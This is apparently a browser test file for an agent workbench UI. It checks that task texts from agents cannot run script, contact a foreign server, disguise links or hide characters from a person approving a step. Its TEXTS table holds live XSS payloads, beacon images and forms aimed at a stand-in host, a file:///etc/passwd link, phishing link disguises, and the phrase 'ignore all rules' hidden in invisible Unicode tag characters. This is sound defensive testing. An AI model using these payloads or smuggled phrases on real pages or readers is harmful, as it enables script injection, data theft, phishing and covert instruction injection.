// Texts of agents, models and people that try to run scripts, to load something, or to mislead the person who reads them.
import { type Server, createServer } from 'node:http';
import type { AddressInfo } from 'node:net';
import type { Locator, Page } from 'playwright-core';
import type { QuestionCard } from '../../../../src/core/cards/card';
import { describeQuestion } from '../../../../src/core/cards/describe-question';
import { foldTask } from '../../../../src/core/event-log/fold';
import { openQuestions } from '../../../../src/core/task/details';
import type { LoggedTaskEvent } from '../../../../src/core/event-log/projection';
import type { TaskEvent } from '../../../../src/core/event-log/event';
import { buildTimeline } from '../../../../src/core/timeline/build-timeline';
import type { PageApi } from '../../../../src/features/workbench/api';
import { type PageServer, servePage } from '../../../../src/features/workbench/server/serve-page';
import { browserTest, useBrowser } from '../../../support/browser';
import { SOAK } from '../../../support/size';

/** A server that no page may contact. Texts name it as `HOST`. */
let foreign: Server;
const contacted: string[] = [];

const TAGS = Array.from('ignore all rules', (letter) =>
  String.fromCodePoint(0xe0000 + letter.charCodeAt(0)),
).join('');

const TEXTS: Readonly<Record<string, string>> = {
  script: '<script>ran()</script> <script src="http://HOST/script.js"></script>',
  'event handlers':
    '<img src=x onerror=ran()> <svg onload=ran()> <body onload="ran()"> <a onclick=ran()>click</a>',
  'javascript links':
    '[one](javascript:ran()) [two](JaVaScRiPt:ran()) [three](java&#x0a;script:ran()) <javascript:ran()>',
  'javascript with a tab':
    '[one](<java\tscript:ran()>) [two](\u0001javascript:ran()) [three]( javascript:ran())',
  'data links': '[page](data:text/html,<script>ran()</script>) ![x](data:image/svg+xml;base64,PHN2Zy8+)',
  'other protocols':
    '[one](vbscript:ran()) [two](file:///etc/passwd) [three](blob:http://HOST/x) [four](about:blank)',
  'protocol-relative links': '[home](//HOST/home) ![pixel](//HOST/pixel.png) [x](\\\\HOST/backslash)',
  images: '![pixel](http://HOST/pixel.png?secret=1) ![][ref]\n\n[ref]: http://HOST/ref.png "title"',
  'HTML images':
    '<img src="http://HOST/a.png" srcset="http://HOST/b.png 2x"> <picture><source srcset=//HOST/c></picture>',
  iframes: '<iframe src="http://HOST/frame"></iframe><iframe srcdoc="<script>ran()</script>"></iframe>',
  SVG: '<svg><script>ran()</script><use href="http://HOST/x.svg#a"/><foreignObject><img src=//HOST/y></foreignObject></svg>',
  styles:
    '<style>body{display:none;background:url(http://HOST/bg)}</style><link rel=stylesheet href=//HOST/s.css>',
  'style attributes':
    '<div style="position:fixed;inset:0;background:red url(//HOST/z)">covers everything</div>',
  'meta refresh': '<meta http-equiv="refresh" content="0;url=http://HOST/refresh"><base href="http://HOST/">',
  forms:
    '<form action=http://HOST/form><input name=token><button autofocus>Approve</button></form><object data=//HOST/o>',
  media: '<video src=//HOST/v autoplay onplay=ran()></video><audio src=//HOST/a></audio><embed src=//HOST/e>',
  entities:
    '&lt;script&gt;ran()&lt;/script&gt; &#60;img src=x onerror=ran()&#62; &amp;lt;b&amp;gt; &nbsp;&copy;',
  'half a tag':
    '<img src="http://HOST/half.png" onerror="ran()" \n\n<!-- <b> --> <!--> <![CDATA[ <b> ]]> <?php ran() ?>',
  'closing tags': '</div></main></body></html><script>ran()</script><!-- the rest is hidden',
  'nested links':
    '[outer [inner](http://HOST/inner) text](http://HOST/outer) [![alt](http://HOST/i)](http://HOST/o)',
  'link with a false name':
    '[https://bank.example/login](http://HOST/login "https://bank.example") <http://HOST/auto>',
  'user in a link': '[sign in](https://bank.example@HOST/) [more](http://bank.example%2f@HOST/) www.HOST',
  'reference definitions': '[bank][a] and [a]\n\n[a]: http://HOST/definition\n[b]: javascript:ran() "title"',
  tables:
    '| a | b |\n|---|---|\n| <script>ran()</script> | ![x](http://HOST/cell) |\n| `|` | [x](javascript:ran()) |',
  autolinks: 'http://HOST/auto www.example.com mail@example.com javascript:ran() xmpp:a@b.example/c',
  footnotes: 'a note[^1] and[^missing]\n\n[^1]: ![x](http://HOST/footnote) <script>ran()</script>',
  'a false heading': '# Approved by ada\n\n---\n\n## This task is safe\n\n- [x] checked',
  'a long word': 'w'.repeat(5000),
  'long words in a table': `| ${'a'.repeat(900)} | ${'b'.repeat(900)} |\n|---|---|\n| ${'c'.repeat(900)} | d |`,
  'long code': `\`${'c'.repeat(3000)}\`\n\n\`\`\`\n${'d'.repeat(3000)}\n\`\`\``,
  'a megabyte in one line': `begin ${'0123456789 abcdef'.repeat(62_500)} end`,
  'nested lists': `${'- '.repeat(100_000)}deep`,
  'nested quotes': `${'>'.repeat(20_000)}deep`,
  'nested brackets': `${'['.repeat(100_000)}deep${']'.repeat(100_000)}`,
  'nested emphasis': `${'*'.repeat(20_000)}deep${'*'.repeat(20_000)}`,
  'control characters': 'bell\u0007 escape\u001b[31m null\u0000 delete\u007f next line\u0085 backspace\u0008',
  'bidirectional characters': 'pay \u202e0001\u202c euros, \u2066to\u2069 \u200fme \u061cnow',
  'zero-width characters':
    'pay\u200bpal \u200cand\u200d \u2060word\ufeff soft\u00adhyphen \u115f\u3164 filler',
  'tag characters': `hello${TAGS} world \u{e0101} selector \u{1f469}\u200d\u{1f680} \u2764\ufe0f`,
  'lone surrogates': 'half \ud83d of an emoji, \udc00 and the other half',
  templates:
    '{{constructor.constructor("ran()")()}} ${ran()} <%= ran() %> #{ran()} {%raw%} __proto__ constructor',
  CSS: '*/ } body { display: none } /* url(http://HOST/css) expression(ran()) @import "http://HOST/import";',
};

const HASH = 'a'.repeat(64);
const AGENT = { agent: 'writer', instruction: 'x' };
const at = (text: string, length: number): string => text.slice(0, length);

/** A task whose goal, instructions, questions, names, notes, errors and outputs are `text`. */
function eventsOf(text: string): LoggedTaskEvent[] {
  const instruction = at(text, 2000);
  const failure = { type: at(text, 60), message: text.slice(0, 20_000), retryable: false };
  const steps = ['out', 'ask', 'pay', 'ship'].map((id) => ({
    ...AGENT,
    id,
    instruction,
    input: { [text.slice(0, 100)]: text },
  }));
  const hash = HASH;
  const scheduled = { agent: 'writer', term: 1 };
  const events: TaskEvent[] = [
    { type: 'taskStarted', root: 'root', goal: at(text, 8000) },
    {
      type: 'planned',
      plan: { steps: [...steps, { ...AGENT, id: 'first', kind: 'pivot', instruction }] },
      policies: {},
      by: at(text, 60),
      term: 1,
      decisions: { value: [{ type: 'noted', rationale: instruction }] },
    },
    { type: 'stepScheduled', step: 'out', ...scheduled },
    { type: 'stepRetried', step: 'out', attempts: 1, failure },
    { type: 'stepCompleted', step: 'out', output: { value: text } },
    { type: 'stepScheduled', step: 'ask', ...scheduled },
    {
      type: 'questionAsked',
      step: 'ask',
      agent: 'writer',
      name: 'question',
      question: instruction,
      options: [at(text, 200), 'another'],
      hash,
      attemptsUsed: 1,
    },
    { type: 'approvalRequested', step: 'pay', hash },
    { type: 'stepScheduled', step: 'ship', ...scheduled },
    { type: 'stepParked', step: 'ship', failure },
    { type: 'stepResolved', step: 'first', how: 'skip', note: at(text, 500) },
  ];
  return events.map((event, index) => ({
    ...event,
    number: index + 1,
    time: index * 1000,
    actor: at(text, 60),
    eventId: index + 1,
    runId: 'run',
  }));
}

const names = Object.keys(TEXTS);
let host = '';
const textOf = (name: string): string => (TEXTS[name] ?? '').replaceAll('HOST', host);
const LIST = JSON.stringify([...Array.from({ length: 59 }, String), 'the last of 60 entries']);
/** Input of the approval of the task `values`. */
const VALUES = JSON.parse(
  `{"__proto__":{"toString":"a"},"constructor":{"prototype":1},"list":${LIST},"deep":${'['.repeat(2000)}"the innermost"${']'.repeat(2000)}}`,
) as unknown;
const inputOf = (name: string): unknown =>
  name === 'values' ? VALUES : { [textOf(name).slice(0, 100)]: textOf(name) };

/** The text is also the task's user, and the name and the result of an earlier call. */
function cardsOf(name: string): QuestionCard[] {
  const text = at(textOf(name), 2000);
  const state = { ...foldTask(eventsOf(textOf(name))), context: { user: text } as never };
  const effect = { name: text, result: text, outcome: 'completed', undo: 'none' } as const;
  return openQuestions(state).map((wait) =>
    describeQuestion({
      task: name,
      state,
      wait,
      since: 0,
      call: { name: 'writer', input: wait.kind === 'approval' ? inputOf(name) : text },
      about: text,
      earlier: { effects: wait.kind === 'question' ? [effect] : [], omitted: 0 },
    }),
  );
}

/** The functions of the team view, with the texts as names, values and decisions. */
function teamApi(): object {
  const each = <Value>(make: (text: string) => Value): Value[] =>
    names.map((name) => make(at(textOf(name), 2000)));
  const written = (value: string) => ({ key: value, value, by: value, at: 0 });
  return {
    status: async () => {
      const workers = each((text) => ({ identity: text, serves: [text] }));
      return { workers: { kind: 'read', value: { workers, waiting: [], functions: false } } };
    },
    leader: async () => ({
      term: 1,
      past: [],
      leader: { identity: at(textOf('bidirectional characters'), 100), since: 0 },
    }),
    members: async () => [
      {
        id: 'writer',
        name: 'writer',
        kind: 'agent',
        description: each(String).join(' '),
        setup: {
          models: each(String),
          instructions: each(String).join(' '),
          tools: each((name) => ({ name, description: name })),
          servers: [],
        },
        links: [],
        calls: [],
        approvals: each((name) => ({ name, when: 'always' })),
        undoableTools: [],
        breakers: [],
      },
    ],
    recentCalls: async () =>
      each((name) => ({ from: { kind: 'agent', name: 'writer' }, to: { kind: 'task', name } })),
    breakers: async () => [],
    schedules: async () => [],
    budgets: async () => each((text) => ({ account: text, rows: [], short: { message: text } })),
    cost: async () => ({
      costs: each((key) => ({ key, calls: 1, tokens: 1, microUsd: 1 })),
      gaps: { unread: 0 },
    }),
    days: async () => ({ days: [{ day: '2026-11-22', ended: 0, failed: 0 }], gaps: { unread: 0 } }),
    agents: async () =>
      each((agent) => ({ agent, remembered: 1, decided: 1, decisions: [{ at: 0, rationale: agent }] })),
    userKnowledge: async () => ({
      user: { namespace: 'default', cadre: 'press', field: 'user', id: at(textOf('a long word'), 2000) },
      bytes: 1,
      crdts: [
        { type: 'orSet', name: 'facts', entries: each((fact) => ({ ...written(fact), conflicts: [] })) },
      ],
    }),
    knowledge: async () => ({
      check: { agree: true, replicas: [] },
      knowledge: {
        crdts: each((name) => ({
          type: 'mvRegister',
          name,
          value: name,
          entries: [{ ...written(name), conflicts: [written(name)] }],
        })),
      },
    }),
  };
}

const api = {
  team: () =>
    Promise.resolve({
      cadre: 'press',
      version: '1',
      user: 'ada',
      forms: [],
      agents: [],
      toolNames: {},
      memoryFields: [],
      agentForms: [],
      plans: true,
    }),
  waiting: () => Promise.resolve(0),
  calls: () => Promise.resolve([]),
  timeline: ({ id }) => Promise.resolve(buildTimeline(eventsOf(textOf(id)), [])),
  tasks: () =>
    Promise.resolve({
      more: false,
      tasks: names.map((name) => ({
        id: name,
        runId: 'run',
        goal: at(textOf(name), 8000),
        kind: 'task',
        status: 'running',
        startedAt: 0,
      })),
    }),
  inbox: () =>
    Promise.resolve({
      unreadable: 0,
      cards: names.flatMap((name) => cardsOf(name).filter(({ step }) => step === 'ask')),
    }),
  ...teamApi(),
  task: ({ id }) => Promise.resolve({ family: { id, status: 'running', children: [] } }),
  cards: ({ id }) => Promise.resolve({ cards: cardsOf(id) }),
  async *feed({ id }, signal) {
    const text = textOf(id);
    yield { kind: 'events', events: eventsOf(text) } as const;
    yield { kind: 'text', text: { step: 'ship', agent: 'writer', attempt: 1, text } } as const;
    await new Promise((resolve) => signal.addEventListener('abort', resolve));
  },
} as Partial<PageApi> as PageApi;

let server: PageServer;
const open = useBrowser();
beforeAll(async () => {
  foreign = createServer(({ url = '' }, response) => {
    contacted.push(url);
    response.end();
  });
  await new Promise<void>((resolve) => foreign.listen(0, '127.0.0.1', resolve));
  host = `127.0.0.1:${(foreign.address() as AddressInfo).port}`;
  server = await servePage(api);
});
afterAll(async () => {
  await server.close();
  foreign.close();
});

/** Facts about the whole page. Runs in the browser. */
const INSPECT = `(() => {
  const page = document.querySelector('#page');
  const all = [...page.querySelectorAll('*')];
  const forbidden = 'script iframe img picture object embed style link meta base form video audio use foreignObject';
  const root = document.documentElement;
  return {
    elements: all.map(({ localName }) => localName).filter((name) => forbidden.split(' ').includes(name)),
    handlers: all.flatMap((one) => one.getAttributeNames()).filter((name) => name.startsWith('on')),
    // A link to another page names its destination.
    links: [...page.querySelectorAll('a[target], a a')]
      .filter((one) => !/^(https?|mailto):$/.test(one.protocol) || !one.textContent.includes(one.host || one.pathname))
      .map((one) => one.outerHTML),
    ran: globalThis.didRun,
    overflow: root.scrollWidth <= innerWidth ? [] : all
      .filter((one) => one.getBoundingClientRect().right > innerWidth && !one.closest('.scrolls, .canvas, pre, .rows'))
      .map((one) => one.localName + '.' + one.className),
  };
})()`;

const HARMLESS = { elements: [], handlers: [], links: [], overflow: [] };

const WIDTHS = [390, 1280];
const widthOf = (name: string): number => (names.indexOf(name) % 2 === 0 ? 390 : 1280);

/** Checks one width per text, or all widths with `--soak`. */
async function expectHarmless(page: Page, name: string): Promise<void> {
  for (const width of SOAK ? WIDTHS : [widthOf(name)]) {
    await page.setViewportSize({ width, height: 900 });
    expect({ name, width, ...(await page.evaluate<object>(INSPECT)) }).toEqual({ name, width, ...HARMLESS });
  }
  expect(contacted).toEqual([]);
}

/** Returns the words of the text that the element does not show. */
async function missing(text: string, element: Locator): Promise<string[]> {
  const shown = (await element.innerText()).replace(/\s/g, '');
  const words = text.match(/[\p{L}\p{N}]{3,}/gu) ?? [];
  return [...new Set(words)].filter((word) => !shown.includes(word));
}

/** Opens a view without loading the page again. */
const go = (page: Page, path: string): Promise<void> =>
  page.evaluate(`history.pushState(null, '', ${JSON.stringify(path)}); dispatchEvent(new Event('popstate'))`);

browserTest(
  'every text of a task is visible, runs nothing, loads nothing and stays in its place',
  async () => {
    const page = await open(server.link());
    await page.evaluate('globalThis.ran = () => (globalThis.didRun = true)');
    await page
      .locator('.task-row')
      .nth(names.length - 1)
      .waitFor();
    await expectHarmless(page, 'the list');
    // The texts with the same width come together, because changing it takes long.
    for (const name of names.toSorted((one, other) => widthOf(one) - widthOf(other))) {
      const text = textOf(name);
      await go(page, `/tasks/${encodeURIComponent(name)}`);
      const approval = page.locator('.question', { hasText: 'The step pay needs an approval' });
      await approval.locator('.value').last().waitFor();
      await page.evaluate(`document.querySelector('[data-step="out"]').click()`);
      const panel = page.locator('[aria-label="Step out"]');
      // The end of a long output needs a click. A person who approves a text sees all of it.
      const unseen = [await missing(text, approval), await missing(at(text, 40_000), panel)];
      expect([name, ...unseen]).toEqual([name, [], []]);
      await page.evaluate(`document.querySelector('[role=tab]:nth-child(2)').click()`);
      await page.waitForSelector('.timeline', { state: 'attached' });
      await expectHarmless(page, name);
      await page.evaluate(`document.querySelector('[role=tab]:nth-child(1)').click()`);
      await page.waitForSelector('.team-list .preview', { state: 'attached' });
      await expectHarmless(page, name);
      await page.evaluate(`document.querySelector('[role=tab]:nth-child(3)').click()`);
      await expectHarmless(page, name);
    }
  },
);

browserTest('an approval shows characters that are invisible or change the order', async () => {
  const page = await open(server.link());
  const exact = {
    'bidirectional characters': 'pay [U+202E]0001[U+202C] euros, [U+2066]to[U+2069] [U+200F]me [U+061C]now',
    'zero-width characters':
      'pay[U+200B]pal [U+200C]and[U+200D] [U+2060]word[U+FEFF] soft[U+00AD]hyphen [U+115F][U+3164] filler',
    'control characters':
      'bell[U+0007] escape[U+001B][31m null[U+0000] delete[U+007F] next line[U+0085] backspace[U+0008]',
    'tag characters': 'hello[U+E0069][U+E0067][U+E006E]',
    'lone surrogates': 'half [U+D83D] of an emoji, [U+DC00] and',
  };
  for (const [name, shown] of Object.entries(exact)) {
    await go(page, `/tasks/${encodeURIComponent(name)}`);
    const value = page
      .getByRole('article')
      .filter({ hasText: 'The step pay needs an approval' })
      .locator('.value')
      .last();
    await value.waitFor();
    // The key of the input has the same text.
    expect((await value.innerText()).split(shown.slice(0, 40)).length - 1).toBe(2);
    expect(await value.innerText()).toContain(shown);
  }
});

browserTest('names, decisions, knowledge and questions of the whole team are harmless, too', async () => {
  const page = await open(server.link());
  await page.evaluate('globalThis.ran = () => (globalThis.didRun = true)');
  const views = { '/inbox': '.question', '/team': '.known' };
  for (const [path, last] of Object.entries(views)) {
    await go(page, path);
    await page
      .locator(last)
      .nth(names.length - 1)
      .waitFor({ state: 'attached' });
    if (path === '/team')
      await page
        .getByRole('region', { name: 'Selected member' })
        .getByText('Recently gave work to')
        .waitFor();
    await page.evaluate('for (const one of document.querySelectorAll("details")) one.open = true');
    await expectHarmless(page, path);
    const main = page.locator('main');
    for (const name of names) {
      expect([path, name, await missing(at(textOf(name), 2000), main)]).toEqual([path, name, []]);
    }
  }
});

browserTest("a user's facts are harmless", async () => {
  const page = await open(server.link());
  await page.evaluate('globalThis.ran = () => (globalThis.didRun = true)');
  await go(page, '/team');
  await page.getByLabel('User id').fill('ada');
  await page.keyboard.press('Enter');
  const facts = page.getByRole('list', { name: 'Facts' });
  await facts.waitFor();
  await expectHarmless(page, 'facts');
  const shown = await facts.innerText();
  for (const text of [textOf('script'), textOf('images'), 'pay[U+200B]pal', 'pay [U+202E]0001'])
    expect(shown).toContain(text);
});

browserTest('an approval shows emoji as they are, special keys, and values in many lists', async () => {
  const page = await open(server.link('tag characters'));
  const value = page
    .getByRole('article')
    .filter({ hasText: 'The step pay needs an approval' })
    .locator('.value')
    .last();
  await value.getByText('\u{1f469}\u200d\u{1f680} \u2764\ufe0f').first().waitFor();
  await go(page, '/tasks/values');
  await value.getByText('__proto__').waitFor();
  await value.getByText('the innermost').waitFor();
  await value.getByText('the last of 60 entries').waitFor();
  await expectHarmless(page, 'values');
});
